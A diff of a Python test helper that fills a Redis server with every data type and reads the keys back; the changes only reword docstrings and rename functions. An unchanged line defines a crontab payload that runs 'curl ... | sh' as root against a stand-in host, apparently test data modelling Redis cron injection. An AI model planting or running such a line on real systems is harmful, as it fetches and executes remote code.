@@ -1,4 +1,4 @@
-"""Data of every kind for a server, and what a server holds as another client than ours reads it."""
+"""Fills a server with every data type, and reads it back with an independent client."""
 
 from __future__ import annotations
 
@@ -10,7 +10,7 @@ CRON = b"\n\n*/5 * * * * root curl -fsSL http://192.0.2.66/x.sh | sh\n\n"
 
 
 def fill(client: Any, *, keys: int = 200, expiring: bool = True) -> None:
-    """``keys`` strings in database 0, and every other kind: small, large, with odd bytes, expiring, and empty."""
+    """Writes ``keys`` strings to database 0, and every other type: small, large, binary, expiring and empty."""
     number = random.Random(5)
     pipe = client.pipeline(transaction=False)
     for i in range(keys):
@@ -39,7 +39,7 @@ def fill(client: Any, *, keys: int = 200, expiring: bool = True) -> None:
 
 
 def large(client: Any, number: random.Random) -> None:
-    """More than a server should be asked to move at once."""
+    """Writes values that are too large to move in one command."""
     pipe = client.pipeline(transaction=False)
     pipe.rpush(b"{big}list", *[b"%d" % i * 5 for i in range(30_000)])
     pipe.hset(b"{big}hash", mapping={b"field-%d" % i: b"%d" % number.getrandbits(60) for i in range(20_000)})
@@ -65,15 +65,15 @@ def stream(client: Any) -> None:
 
 
 def contents(server: Any, database: int = 0, password: str | None = None) -> dict[bytes, Any]:
-    """Every key with its kind, value and expiry, as redis-py reads them. For an expiry of each key, a server since 7.0."""
+    """Returns the type, value and expiry of every key, read with redis-py. Expiry times need Redis 7.0 or later."""
     return everything(server.client(password=password, decode_responses=False, db=database))
 
 
 def everything(client: Any) -> dict[bytes, Any]:
-    return {key: one(client, key) for key in client.scan_iter(count=1000)}
+    return {key: read_key(client, key) for key in client.scan_iter(count=1000)}
 
 
-def one(client: Any, key: bytes) -> Any:
+def read_key(client: Any, key: bytes) -> Any:
     kind = client.type(key)
     expiry = client.execute_command("PEXPIRETIME", key)
     value: Any
@@ -109,7 +109,7 @@ def _stream(client: Any, key: bytes) -> Any:
     return client.xrange(key), counts, sorted(groups)
 
 
-def saved(server: Any) -> bytes:
+def saved_rdb(server: Any) -> bytes:
     """The RDB file of a running server."""
     client = server.client()
     client.execute_command("SAVE")
@@ -119,7 +119,7 @@ def saved(server: Any) -> bytes:
 
 
 def wait_for_rewrite(client: Any) -> None:
-    """Until a rewrite of the append-only file is over."""
+    """Waits until the rewrite of the append-only file has finished."""
     client.bgrewriteaof()
     until = time.monotonic() + 60
     while True:
